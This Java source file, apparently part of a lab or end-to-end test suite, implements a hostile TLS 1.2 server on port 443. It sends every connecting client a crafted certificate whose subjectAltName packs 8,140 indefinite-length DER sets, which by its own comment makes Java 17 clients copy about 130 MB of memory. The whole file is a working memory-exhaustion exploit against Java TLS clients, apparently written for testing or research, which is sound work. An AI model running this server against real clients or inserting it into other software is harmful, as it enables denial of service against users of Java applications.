package flip.lab.e2e;

import static com.google.common.primitives.Bytes.concat;
import static java.nio.charset.StandardCharsets.US_ASCII;

import com.google.common.primitives.Shorts;
import java.io.IOException;
import java.io.OutputStream;
import java.net.ServerSocket;
import java.net.Socket;
import java.util.Arrays;
import java.util.HexFormat;

/**
 * Program that answers each connection with the start of a handshake of TLS 1.2. A name in its certificate has 8,140
 * sets of indefinite length. Java 17 keeps a copy of the remaining bytes for each: 130 MB.
 */
final class HostileTlsServer {
    private static final int MAX_RECORD_BYTES = 16_000;

    // Tags of DER, as RFC 5280 uses them.
    private static final int OCTET_STRING = 0x04;
    private static final int UTC_TIME = 0x17;
    private static final int SEQUENCE = 0x30;
    private static final int EXTENSIONS = 0xa3;
    private static final int DIRECTORY_NAME = 0xa4;

    private HostileTlsServer() {}

    public static void main(String[] arguments) throws IOException {
        byte[] records = records();
        try (ServerSocket server = new ServerSocket(443)) {
            for (int count = 1; ; count++) {
                Socket client = server.accept();
                try (client) {
                    client.getInputStream().skipNBytes(1);
                    client.getOutputStream().write(records);
                    client.getInputStream().transferTo(OutputStream.nullOutputStream());
                } catch (IOException e) {
                    System.out.println("the client broke off: " + e);
                }
                System.out.println("answered " + count);
            }
        }
    }

    /** The messages ServerHello and Certificate. */
    private static byte[] records() {
        byte[] hello = hex("0303" + "01".repeat(32) + "00c02f000005ff01000100");
        byte[] handshake = concat(hex("02"), sized24(hello), hex("0b"), sized24(sized24(sized24(certificate()))));
        byte[] records = {};
        for (int from = 0; from < handshake.length; from += MAX_RECORD_BYTES) {
            int to = Math.min(handshake.length, from + MAX_RECORD_BYTES);
            records = concat(records, hex("160303"), sized16(Arrays.copyOfRange(handshake, from, to)));
        }
        return records;
    }

    private static byte[] certificate() {
        byte[] versionAndSerial = hex("a003020102020101");
        byte[] algorithm = hex("300b06092a864886f70d01010b");
        byte[] name = hex("300c310a300806035504030c0178");
        byte[] time = der(UTC_TIME, "200101000000Z".getBytes(US_ASCII));
        byte[] key = hex("300a300406022a0303020000");
        byte[] sets = der(SEQUENCE, der(DIRECTORY_NAME, der(SEQUENCE, hex("31800000".repeat(8140)))));
        byte[] subjectAltName = der(SEQUENCE, hex("0603551d11"), der(OCTET_STRING, sets));
        byte[] signed = der(
                SEQUENCE,
                versionAndSerial,
                algorithm,
                name,
                der(SEQUENCE, time, time),
                name,
                key,
                der(EXTENSIONS, der(SEQUENCE, subjectAltName)));
        return der(SEQUENCE, signed, algorithm, hex("03020000"));
    }

    private static byte[] der(int tag, byte[]... parts) {
        byte[] content = concat(parts);
        return content.length < 128
                ? concat(new byte[] {(byte) tag, (byte) content.length}, content)
                : concat(new byte[] {(byte) tag, (byte) 0x82}, sized16(content));
    }

    private static byte[] sized16(byte[] content) {
        return concat(Shorts.toByteArray((short) content.length), content);
    }

    private static byte[] sized24(byte[] content) {
        return concat(new byte[1], sized16(content));
    }

    private static byte[] hex(String digits) {
        return HexFormat.of().parseHex(digits);
    }
}
